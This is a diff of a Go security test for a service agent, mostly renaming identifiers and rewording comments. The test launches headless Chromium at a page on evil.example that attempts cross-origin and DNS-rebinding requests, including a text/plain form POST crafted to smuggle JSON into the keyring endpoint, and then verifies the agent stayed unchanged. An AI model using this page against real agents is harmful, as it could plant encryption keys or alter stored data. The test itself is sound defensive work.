@@ -17,10 +17,10 @@ import (
 	"time"
 )
 
-// attack is a page that tries to send requests to an agent: at AGENT, which is another origin,
+// attackPage is a page that tries to send requests to an agent: at AGENT, which is another origin,
 // and at its own origin, whose address leads to the agent after the page is loaded (DNS
 // rebinding). It reports the result of each attempt.
-const attack = `<!doctype html><iframe name=f></iframe><form id=form method=post enctype=text/plain target=f action="AGENT/v1/operator/keyring">
+const attackPage = `<!doctype html><iframe name=f></iframe><form id=form method=post enctype=text/plain target=f action="AGENT/v1/operator/keyring">
 <input name='{"Key":"KEY","x":"' value='"}'></form><script>
 const seen = {}
 const attempt = async (name, f) => { try { seen[name] = await f() } catch (e) { seen[name] = 'error: ' + e } }
@@ -40,7 +40,7 @@ addEventListener('load', async () => {
   await fetch('/report', {method: 'POST', body: JSON.stringify(seen)})
 })</script>`
 
-// TestBrowserAsAttacker opens the page of an attacker in Chromium on the machine of an agent.
+// TestBrowserAsAttacker opens an attacker's page in Chromium on an agent's host.
 func TestBrowserAsAttacker(t *testing.T) {
 	chromium, err := exec.LookPath("chromium")
 	if err != nil {
@@ -50,7 +50,7 @@ func TestBrowserAsAttacker(t *testing.T) {
 		t.Skip("no chromium: ", err)
 	}
 	const another = "AQIDBAUGBwgJCgsMDQ4PEA=="
-	c := startCommandLine(t, "")
+	c := startCLIEnv(t, "")
 	agent := "http://" + net.JoinHostPort(c.address, "8500")
 	put, err := http.NewRequestWithContext(t.Context(), http.MethodPut, agent+"/v1/kv/secret", strings.NewReader("hidden"))
 	if err != nil {
@@ -74,7 +74,7 @@ func TestBrowserAsAttacker(t *testing.T) {
 		switch r.URL.Path {
 		case "/":
 			w.Header().Set("Content-Type", "text/html")
-			_, _ = io.WriteString(w, strings.NewReplacer("AGENT", agent, "KEY", another).Replace(attack)) // without the page there is no report, which fails the test
+			_, _ = io.WriteString(w, strings.NewReplacer("AGENT", agent, "KEY", another).Replace(attackPage)) // without the page there is no report, which fails the test
 		case "/report":
 			seen := map[string]string{}
 			if err := json.NewDecoder(r.Body).Decode(&seen); err != nil {
@@ -88,7 +88,7 @@ func TestBrowserAsAttacker(t *testing.T) {
 	t.Cleanup(page.Close)
 	_, port, _ := net.SplitHostPort(page.Listener.Addr().String())
 
-	ctx, cancel := context.WithTimeout(t.Context(), patience)
+	ctx, cancel := context.WithTimeout(t.Context(), waitTimeout)
 	defer cancel()
 	args := []string{
 		"--headless", "--disable-gpu", "--disable-quic", "--no-first-run", "--disable-background-networking", "--disable-component-update", "--disable-sync",
@@ -100,7 +100,7 @@ func TestBrowserAsAttacker(t *testing.T) {
 	browser := exec.CommandContext(ctx, chromium, append(args, "http://evil.example:"+port+"/")...)
 	var output bytes.Buffer
 	browser.Stdout, browser.Stderr, browser.WaitDelay = &output, &output, time.Second
-	browser.Cancel = func() error { return browser.Process.Signal(os.Interrupt) } // Chromium then ends its child processes, too
+	browser.Cancel = func() error { return browser.Process.Signal(os.Interrupt) } // Chromium then stops its child processes too
 	if err := browser.Start(); err != nil {
 		t.Fatal(err)
 	}
@@ -122,10 +122,10 @@ func TestBrowserAsAttacker(t *testing.T) {
 			t.Errorf("%s failed in the browser: %s", attempt, got)
 		}
 	}
-	if keys := c.direct(t, false, "keyring", "-list").out; !strings.Contains(keys, exampleKey) || strings.Contains(keys, another) {
+	if keys := c.execCtl(t, false, "keyring", "-list").out; !strings.Contains(keys, exampleKey) || strings.Contains(keys, another) {
 		t.Errorf("the agent has these gossip keys now:\n%s", keys)
 	}
-	if got := c.direct(t, false, "kv", "get", "written"); got.code == 0 {
+	if got := c.execCtl(t, false, "kv", "get", "written"); got.code == 0 {
 		t.Error("the page wrote a key")
 	}
 }
